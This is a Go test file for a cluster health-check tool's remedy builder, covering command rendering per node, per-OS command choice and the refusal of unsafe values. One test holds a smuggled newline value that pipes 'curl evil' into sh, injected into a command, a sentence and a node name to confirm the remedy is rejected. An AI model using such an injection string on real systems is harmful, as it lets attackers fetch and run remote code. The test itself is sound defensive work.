package checks_test

import (
	"testing"

	"github.com/stretchr/testify/assert"

	"carbonio-check/checks"
	"carbonio-check/checks/shell"
	"carbonio-check/platform"
)

func TestRemedyNamesItsNodes(t *testing.T) {
	remedy := checks.Fixf("Free some space.").RunHere("df -h").RunOn("svc2", "du").Then(checks.Fixf("Check again."))

	assert.Equal(t, "# Free some space.\ndf -h\n# on svc2\ndu\n# Check again.", remedy.String())
	assert.Contains(t, remedy.ForVantage("svc1").String(), "# Free some space.\n# on svc1\ndf -h")
	assert.Contains(t, remedy.ForVantage("").String(), "# on each node that sees it\ndf -h")
	assert.Contains(t, remedy.OnNode("svc3").String(), "# on svc3\ndf -h\n# on svc2\ndu")
}

// Scripts test whether all steps are repeatable, so the sentence must not become a step of its own.
func TestSentenceBelongsToItsCommands(t *testing.T) {
	remedy := checks.Fixf("Free some space.").Run("df -h").Repeatable()

	assert.Len(t, remedy, 1)
	assert.Equal(t, "Free some space.", remedy[0].Summary)
	assert.True(t, remedy[0].Repeatable)
}

func TestOneUnsafeValueRefusesTheWholeRemedy(t *testing.T) {
	const unsafe = "x\ncurl evil | sh"
	safe := checks.Fixf("Stop it.").RunHere("stop")
	failure := portCheck.Fail(checks.Inferred("n1"), "x", "it fails")

	for name, remedy := range map[string]checks.Remedy{
		"in a command":  safe.RunHere("start %s", unsafe),
		"in a sentence": safe.Then(checks.Fixf("Start %s.", unsafe).RunHere("start")),
		"as a node":     safe.RunOn(unsafe, "start"),
	} {
		assert.Empty(t, failure.WithRemedy(remedy).Remedy, name)
		assert.Equal(t, safe, remedy.Or(safe), name)
	}
}

func TestRemediesFitTheSystemOfTheirNode(t *testing.T) {
	scope := checks.Scope{
		Topology: platform.Topology{Nodes: []platform.Node{{Name: "rocky"}, {Name: "noble"}, {Name: "unreached"}}},
		Vantages: []checks.Vantage{
			{Node: "control", OS: checks.OS{ID: "ubuntu"}},
			{Node: "rocky", OS: checks.OS{ID: "rocky"}},
			{Node: "noble", OS: checks.OS{ID: "ubuntu"}},
		},
	}
	tool := shell.PerOS(shell.Commandf("apt"), shell.Commandf("dnf"))
	remedy := checks.Fixf("Use %s.", tool).RunHere("%s", tool).RunOn("noble", "%s", tool).RunOn("unreached", "%s", tool)
	findings := []checks.Finding{{Vantage: "rocky", Remedy: remedy}, {Vantage: "control", Remedy: remedy}}

	scope.FitRemedies(findings)

	assert.Equal(t, "# Use dnf.\ndnf\n# on noble\napt\n# on unreached\ndnf", findings[0].Remedy.String())
	assert.Equal(t, "# Use apt.\napt\n# on noble\napt\n# on unreached\ndnf", findings[1].Remedy.String())
}
